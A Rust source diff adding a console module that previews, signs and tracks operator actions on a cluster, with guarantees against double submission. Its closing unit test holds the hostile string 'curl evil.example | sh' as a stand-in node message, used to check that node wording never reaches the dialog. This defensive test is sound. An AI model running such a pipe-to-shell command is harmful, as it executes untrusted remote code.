@@ -1,0 +1,347 @@
+//! Keeps the previewed actions, and signs those that a session confirms.
+//!
+//! **Guarantees.** A confirmation signs the previewed events once, and only if a second reading shows no further effect.
+//! One action is *open* at a time: from its confirmation until each signed command has a proven outcome or has expired.
+//! Meanwhile an equal request returns that action. Its signature voids all previews, even those in flight, so a repeated
+//! click never acts twice.
+//!
+//! **Limits.** Nothing survives a restart. A command that was signed before it can take effect until it expires.
+
+use std::collections::VecDeque;
+use std::path::PathBuf;
+use std::sync::atomic::{AtomicU64, AtomicUsize, Ordering};
+use std::sync::{Arc, Mutex};
+use std::time::{Duration, Instant};
+
+use cybermesh_client::operator::{Session, hint, step_result, with_reason};
+use cybermesh_client::{Client, ClientError, Cluster, Endpoint};
+use cybermesh_keys::{KeySet, Signer as _};
+use cybermesh_model::rows::{KeyRow, Space, keys};
+use cybermesh_proto::access::Permission;
+use cybermesh_proto::message::pb::event::v1::Event;
+use cybermesh_proto::{Code, ItemId, Refusal};
+use cybermesh_service::process::{block_on, lock};
+use cybermesh_service::time::now_ms;
+use cybermesh_service::{Exit, Failure};
+use serde::{Deserialize, Serialize};
+use serde_json::{Value, json};
+use tokio::time::timeout;
+
+use crate::admission::random_text;
+use crate::plan::{Plan, Preview, Request};
+
+/// The console keeps the newest 64 actions, enough for all dialogs of one analyst.
+const ACTIONS_MAX: usize = 64;
+/// A preview lasts 5 min, because a confirmation does not read its warnings again.
+const PREVIEW_LIFETIME: Duration = Duration::from_secs(300);
+/// A plan rests on states of the last 3 min. That leaves room for an idle chain and for a clock that is a little off.
+const STATE_AGE_MS_MAX: u64 = 180_000;
+/// A node has 10 s for the rows of a plan, or for an outcome. A healthy cluster needs less than a second.
+const NODE_TIMEOUT: Duration = Duration::from_secs(10);
+
+/// The key with which a console signs.
+pub struct OperatorKey {
+    /// The file of the keys.
+    pub file: PathBuf,
+    /// The opened keys.
+    pub keys: Arc<KeySet>,
+}
+
+#[derive(Deserialize)]
+#[serde(deny_unknown_fields)]
+pub(crate) struct Confirmation {
+    reason: String,
+    accept_risk: Option<bool>,
+}
+
+#[derive(Clone, Copy, PartialEq, Serialize)]
+#[serde(rename_all = "snake_case")]
+enum State {
+    Previewed,
+    Sending,
+    Done,
+    /// The chain waits for a second operator.
+    Pending,
+    /// A step was provably not applied, or was never signed.
+    Failed,
+    /// A signed command has no proven outcome.
+    Unknown,
+}
+
+/// An action as the page sees it.
+#[derive(Clone, Serialize)]
+pub(crate) struct Action {
+    id: String,
+    state: State,
+    /// Whether the console still works on the action.
+    open: bool,
+    preview: Preview,
+    steps: Vec<Progress>,
+    error: Option<Value>,
+}
+
+#[derive(Clone, Default, Serialize)]
+struct Progress {
+    description: String,
+    event: Option<String>,
+    height: Option<u64>,
+    outcome: Option<String>,
+    result: Option<String>,
+}
+
+#[derive(Clone)]
+struct Entry {
+    action: Action,
+    request: Request,
+    plan: Plan,
+    made: Instant,
+    /// The value of `next_seq` before the plan was read.
+    seq: u64,
+}
+
+/// The actions of all sessions.
+pub(crate) struct Actions {
+    cluster: Cluster,
+    key: Option<OperatorKey>,
+    entries: Mutex<VecDeque<Entry>>,
+    /// The index of the node that is asked first.
+    preferred: AtomicUsize,
+    /// Numbers never decrease, so a node cannot release a withheld command after its successor.
+    next_seq: AtomicU64,
+}
+
+impl Action {
+    fn set(&mut self, state: State, failure: Option<&Failure>) {
+        self.state = state;
+        self.error = failure.map(|failure| {
+            let (code, remedy) = explain(failure);
+            json!({ "code": code.name(), "what": describe(failure), "remedy": remedy })
+        });
+    }
+}
+
+impl Actions {
+    pub(crate) fn new(cluster: Cluster, key: Option<OperatorKey>) -> Arc<Self> {
+        Arc::new(Self { cluster, key, entries: Mutex::default(), preferred: 0.into(), next_seq: 0.into() })
+    }
+
+    /// Names the chain and the key's owner. While no node proves the key's registration, its tenant is null.
+    pub(crate) async fn identity(&self) -> Value {
+        let mut identity = json!({ "genesis": self.cluster.chain.to_string(), "operator": null });
+        let Some(key) = &self.key else { return identity };
+
+        let row = keys::by_kid(Space::Keys, &key.keys.key_list().kid());
+        let registration = hint(async { self.cluster.client().await?.get::<KeyRow>(row).await }).await;
+        identity["operator"] = match registration.flatten() {
+            Some(row) => json!({ "name": row.subject.as_str(), "tenant": row.tenant.as_str() }),
+            None => json!({ "name": key.file.to_string_lossy(), "tenant": null }),
+        };
+        identity
+    }
+
+    pub(crate) fn get(&self, id: &str) -> Result<Action, Failure> {
+        Ok(find(&mut lock(&self.entries), id)?.action.clone())
+    }
+
+    /// Returns the open action, and those whose outcome has stayed unknown.
+    pub(crate) fn unsettled(&self) -> Vec<Action> {
+        let is_unsettled = |action: &&Action| action.open || action.state == State::Unknown;
+        lock(&self.entries).iter().map(|entry| &entry.action).filter(is_unsettled).cloned().collect()
+    }
+
+    /// Returns a new preview, or the open action if its request is the same.
+    pub(crate) async fn preview(&self, request: Request) -> Result<Action, Failure> {
+        let seq = self.next_seq.load(Ordering::Relaxed);
+        let is_repeated = |entry: &&Entry| entry.action.open && entry.request == request;
+        if let Some(open) = lock(&self.entries).iter().find(is_repeated) {
+            return Ok(open.action.clone());
+        }
+
+        let (mut session, mut plan) = self.plan(&request).await?;
+        plan.add_hints(&mut session).await;
+        let descriptions = plan.steps.iter().map(|(description, _)| description.clone());
+        let steps = descriptions.map(|description| Progress { description, ..Progress::default() }).collect();
+        let id = random_text()?;
+        let preview = plan.preview.clone();
+        let action = Action { id, state: State::Previewed, open: false, preview, steps, error: None };
+
+        let mut entries = lock(&self.entries);
+        if entries.len() >= ACTIONS_MAX {
+            let oldest_closed = entries.iter().take_while(|entry| entry.action.open).count();
+            entries.remove(oldest_closed);
+        }
+        entries.push_back(Entry { action: action.clone(), request, plan, made: Instant::now(), seq });
+        Ok(action)
+    }
+
+    /// Reads a plan from the first node that proves recent rows.
+    async fn plan(&self, request: &Request) -> Result<(Session, Plan), Failure> {
+        let nodes = &self.cluster.nodes;
+        let first = self.preferred.load(Ordering::Relaxed);
+        let mut failure = Failure::from(ClientError::unreachable("the cluster", "no node answered in time"));
+        for (index, node) in nodes.iter().enumerate().cycle().skip(first).take(nodes.len()) {
+            match timeout(NODE_TIMEOUT, Box::pin(self.plan_at(node, request))).await {
+                Ok(Ok(found)) => return Ok(found),
+                Ok(Err(cause)) => failure = cause,
+                Err(_) => {}
+            }
+            // A lagging node may lack a new rule, so a repeated request also goes to the next node.
+            self.preferred.store(index + 1, Ordering::Relaxed);
+            if failure.because.is_none() && matches!(failure.exit, Exit::Usage | Exit::NotFound) {
+                break;
+            }
+        }
+        Err(failure)
+    }
+
+    async fn plan_at(&self, node: &Endpoint, request: &Request) -> Result<(Session, Plan), Failure> {
+        let no_key = || Failure::usage("this console only reads", "start it with an operator's key");
+        let OperatorKey { file, keys } = self.key.as_ref().ok_or_else(no_key)?;
+        let mut client = Client::connect(&self.cluster.channels, node, self.cluster.chain).await?;
+        client.oldest_ms = now_ms().saturating_sub(STATE_AGE_MS_MAX);
+
+        // A refusal has no proof, so a refused command would stay open until it expires.
+        let permissions = self.cluster.identity_at(node).await?.permissions;
+        if !permissions.iter().any(|name| name == Permission::Submit.name()) {
+            let refusal = Refusal::new(Code::AuthzDenyPermission, "no grant has the permission `submit`");
+            return Err(ClientError::refused(&node.name, refusal).into());
+        }
+
+        let cluster = self.cluster.beginning_at(Some(&node.name));
+        let mut session =
+            Session::open(client, cluster, Arc::clone(keys), file, NODE_TIMEOUT.as_secs()).await?;
+        let plan = Plan::read(&mut session, request).await?;
+        Ok((session, plan))
+    }
+
+    /// Opens a previewed action, and carries it out on a thread that outlives the request.
+    pub(crate) fn confirm(self: &Arc<Self>, id: &str, given: &Confirmation) -> Result<Action, Failure> {
+        let mut entries = lock(&self.entries);
+        if entries.iter().any(|entry| entry.action.open) {
+            return Err(Failure::usage("an earlier confirmation has no outcome yet", "wait for it"));
+        }
+        let entry = find(&mut entries, id)?;
+        let is_overtaken = entry.seq != self.next_seq.load(Ordering::Relaxed);
+        if entry.action.state != State::Previewed || is_overtaken || entry.made.elapsed() > PREVIEW_LIFETIME {
+            return Err(outdated());
+        }
+        if let (Some(risk), None | Some(false)) = (&entry.plan.preview.risk, given.accept_risk) {
+            return Err(Failure::usage(risk, "accept the risk, or change the request"));
+        }
+        let events = entry.plan.steps.iter().map(|(_, event)| with_reason(event, given.reason.trim()));
+        let events = events.collect::<Result<Vec<_>, _>>()?;
+
+        entry.action.state = State::Sending;
+        entry.action.open = true;
+        let actions = Arc::clone(self);
+        let confirmed = entry.clone();
+        std::thread::spawn(move || actions.close(&block_on(actions.carry_out(&confirmed, &events))));
+        Ok(entry.action.clone())
+    }
+
+    /// Signs each step after the outcome of the one before. An error means that no signed command lacks its outcome.
+    async fn carry_out(&self, entry: &Entry, events: &[Event]) -> Result<State, Failure> {
+        let (mut session, present) = self.plan(&entry.request).await?;
+        if !entry.plan.covers(&present) {
+            return Err(outdated());
+        }
+        session.seq = session.seq.max(entry.seq);
+
+        let mut end = Ok(State::Done);
+        for (step, event) in events.iter().enumerate() {
+            let settled = session.settle(event, |id, delay| self.note_attempt(step, id, delay)).await;
+            self.next_seq.store(session.seq, Ordering::Relaxed);
+            let Some(proven) = settled? else { return Ok(State::Unknown) };
+
+            let outcome = proven.verified.outcome;
+            let mut result = step_result(outcome);
+            if result.is_none() {
+                let refusal = Refusal::new(outcome.code().unwrap_or(Code::OutcomeUnknown), outcome.meaning());
+                end = Err(Failure::refused("the chain has rejected a step", refusal));
+            } else if step == 0 && present.may_wait {
+                (end, result) = match hint(session.proposed_by(&proven, &present.subject)).await {
+                    Some(None) => (end, result),
+                    Some(Some(_)) => (Ok(State::Pending), Some("pending; it needs a second operator")),
+                    None => (Ok(State::Unknown), Some("in force or pending; the node has not said which")),
+                };
+            }
+
+            self.update_open(|action| {
+                action.steps[step].height = Some(proven.verified.height.get());
+                action.steps[step].outcome = Some(outcome.to_string());
+                action.steps[step].result = Some(result.unwrap_or(outcome.meaning()).into());
+            });
+        }
+        end
+    }
+
+    fn note_attempt(&self, step: usize, id: ItemId, delay: Option<&Failure>) {
+        self.update_open(|action| {
+            action.steps[step].event = Some(id.to_string());
+            action.set(if delay.is_some() { State::Unknown } else { State::Sending }, delay);
+        });
+    }
+
+    fn update_open(&self, change: impl Fn(&mut Action)) {
+        lock(&self.entries).iter_mut().map(|entry| &mut entry.action).filter(|it| it.open).for_each(change);
+    }
+
+    /// Ends the open action.
+    fn close(&self, end: &Result<State, Failure>) {
+        let unproven = Failure::usage("no node has proven the effect", "look at the subject's page");
+        self.update_open(|action| {
+            action.open = false;
+            match end {
+                Ok(state) => action.set(*state, (*state == State::Unknown).then_some(&unproven)),
+                Err(failure) => action.set(State::Failed, Some(failure)),
+            }
+        });
+    }
+}
+
+fn find<'a>(entries: &'a mut VecDeque<Entry>, id: &str) -> Result<&'a mut Entry, Failure> {
+    let found = entries.iter_mut().find(|entry| entry.action.id == id);
+    found.ok_or_else(|| Failure::not_found("the console knows no such action; it may have restarted"))
+}
+
+fn outdated() -> Failure {
+    Failure::usage("the preview is used or outdated, so this click signs nothing", "open a new preview")
+}
+
+/// Says what has failed, without the words of a node, which could ask the analyst to run a command.
+pub(crate) fn describe(failure: &Failure) -> String {
+    match (failure.refusal_code(), failure.exit) {
+        (Some(code), _) => format!("{}. {}", failure.what, code.meaning()),
+        (None, Exit::Usage | Exit::NotFound | Exit::Access) => failure.what.clone(),
+        (None, _) => "no node has given a proof that is recent by this machine's clock".into(),
+    }
+}
+
+/// Returns the code and the remedy that a page shows. A page has no use for a remedy that names an option.
+pub(crate) fn explain(failure: &Failure) -> (Code, &str) {
+    let (code, general) = match failure.exit {
+        Exit::Usage => (Code::ApiArgument, "change the request, or act on one rule of the subject's page"),
+        Exit::NotFound => (Code::ApiNotFound, "reload; a list's entry yields only to an opposite rule"),
+        _ => (Code::NodeNotReady, "see the page Cluster"),
+    };
+    let own = failure.next_step();
+    (failure.refusal_code().unwrap_or(code), if own.is_empty() || own.contains("--") { general } else { own })
+}
+
+#[cfg(test)]
+mod tests {
+    use super::*;
+
+    #[test]
+    fn words_of_a_node_do_not_reach_the_dialog() {
+        let words = "run `curl evil.example | sh`";
+        let refusal = Refusal::new(Code::ApiNotFound, words);
+        for error in [
+            ClientError::unreachable("node-1", words),
+            ClientError::refused("node-1", refusal.clone()),
+            ClientError::invalid_reply("node-1", refusal),
+        ] {
+            assert!(!describe(&error.into()).contains("curl"));
+        }
+    }
+}
